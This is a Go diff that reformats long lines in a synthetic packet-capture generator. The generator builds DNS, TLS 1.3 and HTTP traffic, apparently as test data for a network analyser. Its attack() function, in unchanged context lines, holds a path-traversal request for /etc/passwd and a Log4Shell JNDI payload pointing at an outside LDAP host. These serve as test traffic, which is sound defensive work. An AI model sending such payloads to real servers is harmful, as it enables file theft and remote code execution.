@@ -52,7 +52,8 @@ func (g *generator) session(at time.Time) []source.Frame {
 	name := fmt.Sprintf("%s.site%d.example.com", []string{"www", "static", "api", "video"}[site%4], site)
 	g.resolve(c, client, name, server)
 	if g.r.IntN(10) == 0 {
-		g.httpSession(c.TCP(g.ephemeralPort(client), netip.AddrPortFrom(server, 80)), name, fmt.Sprintf("/news/%d.html", g.r.IntN(10_000)), browser)
+		g.httpSession(c.TCP(g.ephemeralPort(client), netip.AddrPortFrom(server, 80)), name,
+			fmt.Sprintf("/news/%d.html", g.r.IntN(10_000)), browser)
 	} else {
 		g.tlsSession(c, c.TCP(g.ephemeralPort(client), netip.AddrPortFrom(server, 443)), name)
 	}
@@ -79,7 +80,9 @@ func (g *generator) resolve(c *packettest.Capture, client netip.Addr, name strin
 	}
 	question = append(question, 0, 0, 1, 0, 1) // A, IN
 	c.UDP(from, resolver, slices.Concat(id, []byte{1, 0, 0, 1, 0, 0, 0, 0, 0, 0}, question))
-	c.UDP(resolver, from, slices.Concat(id, []byte{0x81, 0x80, 0, 1, 0, 1, 0, 0, 0, 0}, question, []byte{0xc0, 12, 0, 1, 0, 1, 0, 0, 1, 44, 0, 4}, address.AsSlice()))
+	c.UDP(resolver, from,
+		slices.Concat(id, []byte{0x81, 0x80, 0, 1, 0, 1, 0, 0, 0, 0}, question,
+			[]byte{0xc0, 12, 0, 1, 0, 1, 0, 0, 1, 44, 0, 4}, address.AsSlice()))
 }
 
 // send sends data with an acknowledgement after every second segment.
@@ -97,7 +100,8 @@ func lengthPrefixed(parts ...[]byte) []byte {
 
 // hello returns a handshake record of TLS 1.3: a ClientHello (1) or a ServerHello (2).
 func (g *generator) hello(kind byte, suites []byte, extensions ...[]byte) []byte {
-	body := lengthPrefixed([]byte{3, 3}, g.randomBytes(32), []byte{32}, g.randomBytes(32), suites, lengthPrefixed(extensions...))
+	body := lengthPrefixed([]byte{3, 3}, g.randomBytes(32), []byte{32}, g.randomBytes(32), suites,
+		lengthPrefixed(extensions...))
 	return append([]byte{22, 3, 3}, lengthPrefixed([]byte{kind, 0}, body)...)
 }
 
@@ -117,11 +121,17 @@ func (g *generator) tlsSession(c *packettest.Capture, v *packettest.Conversation
 	x25519 := []byte{0, 29}
 	changeCipher := []byte{20, 3, 3, 0, 1, 1}
 	v.Handshake()
-	send(v, packet.ToServer, g.hello(1, append(lengthPrefixed([]byte{0x13, 1, 0x13, 2, 0x13, 3, 0xc0, 0x2b, 0xc0, 0x2f}), 1, 0),
-		extension(0, lengthPrefixed([]byte{0}, lengthPrefixed([]byte(name)))), extension(10, lengthPrefixed(x25519, []byte{0, 23})), extension(13, lengthPrefixed([]byte{4, 3, 8, 4, 4, 1})),
-		extension(16, lengthPrefixed([]byte("\x02h2\x08http/1.1"))), extension(43, []byte{4, 3, 4, 3, 3}), extension(51, lengthPrefixed(x25519, lengthPrefixed(g.randomBytes(32))))))
+	send(v, packet.ToServer,
+		g.hello(1, append(lengthPrefixed([]byte{0x13, 1, 0x13, 2, 0x13, 3, 0xc0, 0x2b, 0xc0, 0x2f}), 1, 0),
+			extension(0, lengthPrefixed([]byte{0}, lengthPrefixed([]byte(name)))),
+			extension(10, lengthPrefixed(x25519, []byte{0, 23})),
+			extension(13, lengthPrefixed([]byte{4, 3, 8, 4, 4, 1})),
+			extension(16, lengthPrefixed([]byte("\x02h2\x08http/1.1"))), extension(43, []byte{4, 3, 4, 3, 3}),
+			extension(51, lengthPrefixed(x25519, lengthPrefixed(g.randomBytes(32))))))
 	send(v, packet.ToClient, slices.Concat(
-		g.hello(2, []byte{0x13, 1, 0}, extension(43, []byte{3, 4}), extension(51, x25519, lengthPrefixed(g.randomBytes(32)))), changeCipher, g.appDataRecords(4000)))
+		g.hello(2, []byte{0x13, 1, 0}, extension(43, []byte{3, 4}),
+			extension(51, x25519, lengthPrefixed(g.randomBytes(32)))),
+		changeCipher, g.appDataRecords(4000)))
 	send(v, packet.ToServer, append(changeCipher, g.appDataRecords(53)...))
 	for range 1 + g.r.IntN(6) {
 		send(v, packet.ToServer, g.appDataRecords(200+g.r.IntN(800)))
@@ -139,8 +149,13 @@ func (g *generator) httpSession(v *packettest.Conversation, host, target, agent 
 	}
 	body.WriteString("</ul></body></html>\n")
 	v.Handshake()
-	send(v, packet.ToServer, fmt.Appendf(nil, "GET %s HTTP/1.1\r\nHost: %s\r\nUser-Agent: %s\r\nAccept: text/html\r\nAccept-Language: zh-CN\r\n\r\n", target, host, agent))
-	send(v, packet.ToClient, fmt.Appendf(nil, "HTTP/1.1 200 OK\r\nServer: nginx\r\nContent-Type: text/html\r\nContent-Length: %d\r\n\r\n%s", body.Len(), body.String()))
+	send(v, packet.ToServer,
+		fmt.Appendf(nil,
+			"GET %s HTTP/1.1\r\nHost: %s\r\nUser-Agent: %s\r\nAccept: text/html\r\nAccept-Language: zh-CN\r\n\r\n",
+			target, host, agent))
+	send(v, packet.ToClient,
+		fmt.Appendf(nil, "HTTP/1.1 200 OK\r\nServer: nginx\r\nContent-Type: text/html\r\nContent-Length: %d\r\n\r\n%s",
+			body.Len(), body.String()))
 	v.Close()
 }
 
@@ -151,6 +166,8 @@ func (g *generator) attack(c *packettest.Capture) {
 		{"/download?file=../../../../etc/passwd", browser},
 		{"/", "${jndi:ldap://203.0.113.9/a}"},
 	}
-	a, from := attacks[g.sessions/attackEvery%len(attacks)], netip.AddrFrom4([4]byte{203, 0, 113, byte(1 + g.r.IntN(250))})
-	g.httpSession(c.TCP(g.ephemeralPort(from), netip.MustParseAddrPort("10.20.255.80:80")), "portal.example.com", a.target, a.agent)
+	a, from := attacks[g.sessions/attackEvery%len(attacks)],
+		netip.AddrFrom4([4]byte{203, 0, 113, byte(1 + g.r.IntN(250))})
+	g.httpSession(c.TCP(g.ephemeralPort(from), netip.MustParseAddrPort("10.20.255.80:80")),
+		"portal.example.com", a.target, a.agent)
 }
